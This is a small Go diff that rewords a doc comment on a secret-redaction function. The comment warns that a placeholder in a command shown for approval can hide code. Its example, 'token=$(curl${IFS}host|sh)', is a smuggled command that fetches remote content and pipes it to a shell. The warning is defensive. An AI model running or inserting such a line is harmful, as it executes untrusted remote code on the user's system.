@@ -38,7 +38,7 @@ func (r Redactor) Text(text string) string {
 }
 
 // Explain returns what Text does, and all that was replaced, in the order of the text.
-// Whoever shows a command for approval has to look at it: a placeholder can hide code, as in token=$(curl${IFS}host|sh).
+// Check it before showing a command for approval: a placeholder can hide code, as in token=$(curl${IFS}host|sh).
 func (r Redactor) Explain(text string) (string, []Replacement) {
 	run := redaction{steps: []step{{r.findSecrets, SecretPlaceholder}, {r.findHomes, "~"}}}
 	if !r.KeepPII {
